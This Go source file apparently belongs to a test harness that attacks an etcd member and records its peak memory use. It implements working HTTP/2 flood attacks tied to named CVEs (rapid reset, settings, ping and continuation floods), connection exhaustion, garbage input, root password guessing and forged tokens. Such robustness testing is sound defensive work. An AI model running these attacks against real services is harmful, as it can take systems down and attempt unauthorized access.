package main

import (
	"bytes"
	"context"
	"crypto/rand"
	"crypto/tls"
	"encoding/base64"
	"encoding/binary"
	"encoding/json"
	"errors"
	"fmt"
	"io"
	"maps"
	"net"
	"os"
	"runtime"
	"slices"
	"strings"
	"sync"
	"sync/atomic"
	"time"

	pb "go.etcd.io/etcd/api/v3/etcdserverpb"
	"golang.org/x/net/http2"
	"golang.org/x/net/http2/hpack"
	"google.golang.org/grpc"
	"google.golang.org/grpc/codes"
	"google.golang.org/grpc/metadata"
	"google.golang.org/grpc/status"
	"google.golang.org/protobuf/proto"
)

// An attackKind is one way to harm a member. Each worker calls run again and again until the attack ends.
type attackKind struct {
	workers int
	run     func(a *attacker, ctx context.Context, worker int) error
}

var attackKinds = map[string]attackKind{
	"idle":          {10000, (*attacker).stayIdle},
	"handshakes":    {2000, (*attacker).beginHandshake},
	"resets":        {16, flood(resets)},
	"settings":      {16, flood(settings)},
	"pings":         {16, flood(pings)},
	"continuations": {16, flood(continuations)},
	"headers":       {16, flood(largeHeaders)},
	"unread":        {1, (*attacker).leaveUnread},
	"garbage":       {32, (*attacker).sendGarbage},
	"passwords":     {256, (*attacker).guessPasswords},
	"tokens":        {64, (*attacker).forgeTokens},
}

type attacker struct {
	common
	targets []string
	secure  *tls.Config
	open    atomic.Int64 // connections
	sent    atomic.Int64 // successful writes, or refused requests
	stop    context.CancelCauseFunc
}

// attack sends to a member what no client should send, and prints the member's highest memory use. The first endpoint must
// be a client URL; garbage goes to all of them.
func attack(args []string) error {
	c := newCommon("attack")
	name := c.flags.String("kind", "", strings.Join(slices.Sorted(maps.Keys(attackKinds)), ", "))
	seconds := c.flags.Float64("seconds", 120, "how long the attack lasts")
	pid := c.flags.Int("pid", 0, "the member's process")
	if err := c.flags.Parse(args); err != nil {
		return err
	}
	kind, ok := attackKinds[*name]
	if !ok {
		return fmt.Errorf("no attack %q", *name)
	}
	// The attacker runs on the member's machine, and leaves the other processors to the member and its clients.
	runtime.GOMAXPROCS(1)
	a := &attacker{common: c, targets: strings.Split(*c.endpoint, ",")}
	*c.endpoint = a.targets[0]
	var err error
	if a.secure, err = c.tls(); err != nil {
		return err
	}
	ctx, stop := context.WithCancelCause(context.Background())
	a.stop = stop
	end := time.Duration(*seconds * float64(time.Second))
	ctx, cancel := context.WithTimeout(ctx, end+time.Minute)
	defer cancel()
	// On a busy machine, the first request of an attack may take longer than the attack should last.
	time.AfterFunc(end, func() {
		for a.sent.Load() == 0 && ctx.Err() == nil {
			time.Sleep(10 * time.Millisecond)
		}
		stop(context.DeadlineExceeded)
	})
	var workers sync.WaitGroup
	for worker := range kind.workers {
		workers.Go(func() {
			for ctx.Err() == nil {
				if kind.run(a, ctx, worker) != nil {
					time.Sleep(10 * time.Millisecond)
				}
			}
		})
	}
	kilobytes, open := 0, int64(0)
	for ctx.Err() == nil {
		kilobytes, open = max(kilobytes, memory(*pid)), max(open, a.open.Load())
		time.Sleep(100 * time.Millisecond)
	}
	workers.Wait()
	if cause := context.Cause(ctx); !errors.Is(cause, context.DeadlineExceeded) {
		return cause
	}
	return json.NewEncoder(os.Stdout).Encode(map[string]any{"kilobytes": kilobytes, "open": open, "sent": a.sent.Load()})
}

// dial connects from an address of the worker. A single address would run out of ports, and other clients have 127.0.0.1.
func dial(ctx context.Context, worker int, address string) (net.Conn, error) {
	from := &net.TCPAddr{IP: net.IPv4(127, 0, 0, byte(2+worker%250))}
	return (&net.Dialer{LocalAddr: from}).DialContext(ctx, "tcp", address)
}

// connect passes a new connection to use. The connection is encrypted if the target has TLS, except without a protocol. It
// closes when the attack ends.
func (a *attacker) connect(ctx context.Context, worker int, target, protocol string, use func(conn net.Conn) error) error {
	scheme, address, _ := strings.Cut(target, "://")
	plain, err := dial(ctx, worker, address)
	if err != nil {
		return err
	}
	defer plain.Close()
	defer context.AfterFunc(ctx, func() { plain.Close() })()
	a.open.Add(1)
	defer a.open.Add(-1)
	if scheme != "https" || protocol == "" {
		return use(plain)
	}
	secure := a.secure.Clone()
	secure.ServerName, secure.NextProtos = "localhost", []string{protocol}
	return use(tls.Client(plain, secure))
}

// handshakes limits how many idle connections are being opened. If all workers shared our one processor, most of their
// TLS handshakes would time out.
var handshakes = make(chan struct{}, 32)

// stayIdle opens an HTTP/2 connection without requests.
func (a *attacker) stayIdle(ctx context.Context, worker int) error {
	handshakes <- struct{}{}
	opened := sync.OnceFunc(func() { <-handshakes })
	defer opened()
	return a.connect(ctx, worker, a.targets[0], "h2", func(conn net.Conn) error {
		if _, err := io.WriteString(conn, http2.ClientPreface); err != nil {
			return err
		}
		if err := http2.NewFramer(conn, nil).WriteSettings(); err != nil {
			return err
		}
		a.sent.Add(1)
		opened()
		_, err := io.Copy(io.Discard, conn)
		return err
	})
}

// beginHandshake sends nothing, a part of a TLS record's header, or a header without its record.
func (a *attacker) beginHandshake(ctx context.Context, worker int) error {
	starts := []string{"", "\x16\x03", "\x16\x03\x01\x02\x00\x01\x00"}
	return a.connect(ctx, worker, a.targets[0], "", func(conn net.Conn) error {
		if _, err := io.WriteString(conn, starts[worker%len(starts)]); err != nil {
			return err
		}
		a.sent.Add(1)
		_, err := io.Copy(io.Discard, conn)
		return err
	})
}

// A burst writes many HTTP/2 frames. It gets the number of the next new stream, and returns the one after its own streams.
type burst func(framer *http2.Framer, stream uint32) uint32

const burstFrames = 500

// flood sends one burst after another. Every second worker does not read the responses.
func flood(write burst) func(a *attacker, ctx context.Context, worker int) error {
	return func(a *attacker, ctx context.Context, worker int) error {
		return a.connect(ctx, worker, a.targets[0], "h2", func(conn net.Conn) error {
			if worker%2 == 0 {
				go io.Copy(io.Discard, conn)
			}
			var frames bytes.Buffer
			framer := http2.NewFramer(&frames, nil)
			framer.AllowIllegalWrites = true
			frames.WriteString(http2.ClientPreface)
			framer.WriteSettings()
			for stream := uint32(1); stream < 1<<30; {
				stream = write(framer, stream)
				if _, err := conn.Write(frames.Bytes()); err != nil {
					return err
				}
				a.sent.Add(1)
				frames.Reset()
			}
			return nil
		})
	}
}

// encodeHeaders compresses headers with an empty table.
func encodeHeaders(fields ...hpack.HeaderField) []byte {
	var block bytes.Buffer
	encoder := hpack.NewEncoder(&block)
	for _, field := range fields {
		encoder.WriteField(field)
	}
	return block.Bytes()
}

// requestHeaders begin a gRPC call. Sensitive fields do not change the table, so that any number of requests can share them.
var requestHeaders = encodeHeaders(
	hpack.HeaderField{Name: ":method", Value: "POST", Sensitive: true},
	hpack.HeaderField{Name: ":scheme", Value: "https", Sensitive: true},
	hpack.HeaderField{Name: ":path", Value: "/etcdserverpb.KV/Range", Sensitive: true},
	hpack.HeaderField{Name: ":authority", Value: "localhost", Sensitive: true},
	hpack.HeaderField{Name: "content-type", Value: "application/grpc", Sensitive: true},
	hpack.HeaderField{Name: "te", Value: "trailers", Sensitive: true},
)

// leaveUnread asks for 1.6 GB of the keys of the command lists, and accepts only the headers of the responses.
func (a *attacker) leaveUnread(ctx context.Context, worker int) error {
	const requests = 1500
	return a.connect(ctx, worker, a.targets[0], "h2", func(conn net.Conn) error {
		io.WriteString(conn, http2.ClientPreface)
		framer := http2.NewFramer(conn, conn)
		framer.WriteSettings(http2.Setting{ID: http2.SettingInitialWindowSize, Val: 0})
		for n := range uint32(requests) {
			message, _ := proto.Marshal(&pb.RangeRequest{Key: []byte("list/"), RangeEnd: []byte("list0"), Limit: []int64{40, 400}[n%2]})
			framer.WriteHeaders(http2.HeadersFrameParam{StreamID: 2*n + 1, BlockFragment: requestHeaders, EndHeaders: true})
			framer.WriteData(2*n+1, true, append(binary.BigEndian.AppendUint32([]byte{0}, uint32(len(message))), message...))
		}
		for responses := 0; responses < requests; {
			frame, err := framer.ReadFrame()
			if err != nil {
				return err
			}
			if frame.Header().Type == http2.FrameHeaders {
				responses++
			}
		}
		a.sent.Add(1)
		<-ctx.Done()
		return nil
	})
}

// resets opens streams and resets them at once (CVE-2023-44487).
func resets(framer *http2.Framer, stream uint32) uint32 {
	for range burstFrames / 2 {
		framer.WriteHeaders(http2.HeadersFrameParam{StreamID: stream, BlockFragment: requestHeaders, EndHeaders: true})
		framer.WriteRSTStream(stream, http2.ErrCodeCancel)
		stream += 2
	}
	return stream
}

// settings opens a hundred streams and then changes their windows again and again (CVE-2019-9515).
func settings(framer *http2.Framer, stream uint32) uint32 {
	for ; stream < 200; stream += 2 {
		framer.WriteHeaders(http2.HeadersFrameParam{StreamID: stream, BlockFragment: requestHeaders, EndHeaders: true})
	}
	for n := range uint32(burstFrames) {
		framer.WriteSettings(http2.Setting{ID: http2.SettingInitialWindowSize, Val: 1000 + n%2})
	}
	return stream
}

// pings asks for one response after another (CVE-2019-9512).
func pings(framer *http2.Framer, stream uint32) uint32 {
	for range burstFrames {
		framer.WritePing(false, [8]byte{})
	}
	return stream
}

// continuations sends the headers of one request without an end (CVE-2023-45288).
func continuations(framer *http2.Framer, stream uint32) uint32 {
	if stream == 1 {
		framer.WriteHeaders(http2.HeadersFrameParam{StreamID: 1, BlockFragment: requestHeaders})
	}
	more := bytes.Repeat(encodeHeaders(hpack.HeaderField{Name: "accept-encoding", Value: "gzip, deflate"}), 100)
	for range burstFrames {
		framer.WriteContinuation(1, false, more)
	}
	return 3
}

// manyHeaders have 16 KB on the wire and 48 MB in memory: each repetition of a field takes one byte.
var manyHeaders = encodeHeaders(slices.Repeat([]hpack.HeaderField{{Name: "x", Value: strings.Repeat("y", 4000)}}, 12000)...)

// largeHeaders sends requests with oversized headers.
func largeHeaders(framer *http2.Framer, stream uint32) uint32 {
	for range 5 {
		headers := slices.Concat(requestHeaders, manyHeaders)
		framer.WriteHeaders(http2.HeadersFrameParam{StreamID: stream, BlockFragment: headers, EndHeaders: true})
		stream += 2
	}
	return stream
}

// sendGarbage sends random bytes to all targets: instead of a TLS handshake, after it, as HTTP/1.1 headers, and as HTTP/2
// frames.
func (a *attacker) sendGarbage(ctx context.Context, worker int) error {
	starts := []struct{ protocol, text string }{
		{"", ""}, {"http/1.1", ""}, {"http/1.1", "GET / HTTP/1.1\r\n"}, {"h2", http2.ClientPreface},
	}
	start, target := starts[worker%len(starts)], a.targets[worker/len(starts)%len(a.targets)]
	return a.connect(ctx, worker, target, start.protocol, func(conn net.Conn) error {
		_, err := io.WriteString(conn, start.text)
		garbage := make([]byte, 4<<10)
		for err == nil {
			a.sent.Add(1)
			rand.Read(garbage)
			_, err = conn.Write(garbage)
		}
		return nil // The member is right to close the connection.
	})
}

// expectRefusal counts a request that the member refused for its credentials. If the member accepts one, the attack fails.
func (a *attacker) expectRefusal(err error, credentials string) {
	switch status.Code(err) {
	case codes.OK:
		a.stop(fmt.Errorf("the member accepted %s", credentials))
	case codes.InvalidArgument, codes.Unauthenticated:
		a.sent.Add(1)
	}
}

// guessPasswords logs in as root with wrong passwords.
func (a *attacker) guessPasswords(ctx context.Context, worker int) error {
	conn, err := a.conn(grpc.WithContextDialer(func(ctx context.Context, address string) (net.Conn, error) {
		return dial(ctx, worker, address)
	}))
	if err != nil {
		return err
	}
	defer conn.Close()
	for guess := 0; ctx.Err() == nil; guess++ {
		request := &pb.AuthenticateRequest{Name: "root", Password: fmt.Sprint(worker, guess)}
		_, err := pb.NewAuthClient(conn).Authenticate(ctx, request)
		a.expectRefusal(err, "the password "+request.Password)
	}
	return nil
}

// forgeTokens sends requests with simple tokens that no member gave, and with signed tokens that have a wrong signature.
func (a *attacker) forgeTokens(ctx context.Context, _ int) error {
	conn, err := a.conn()
	if err != nil {
		return err
	}
	defer conn.Close()
	claims := base64.RawURLEncoding.EncodeToString([]byte(`{"alg":"ES256","typ":"JWT"}`)) + "." +
		base64.RawURLEncoding.EncodeToString([]byte(`{"exp":9999999999,"revision":1,"username":"root"}`))
	var callers sync.WaitGroup
	for caller := range 16 {
		callers.Go(func() {
			for signature := make([]byte, 64); ctx.Err() == nil; {
				token := rand.Text()[:16] + ".7"
				if caller%2 == 0 {
					rand.Read(signature)
					token = claims + "." + base64.RawURLEncoding.EncodeToString(signature)
				}
				ctx := metadata.AppendToOutgoingContext(ctx, "token", token)
				_, err := pb.NewKVClient(conn).Range(ctx, &pb.RangeRequest{Key: []byte(steadyKey)})
				a.expectRefusal(err, "the token "+token)
			}
		})
	}
	callers.Wait()
	return nil
}
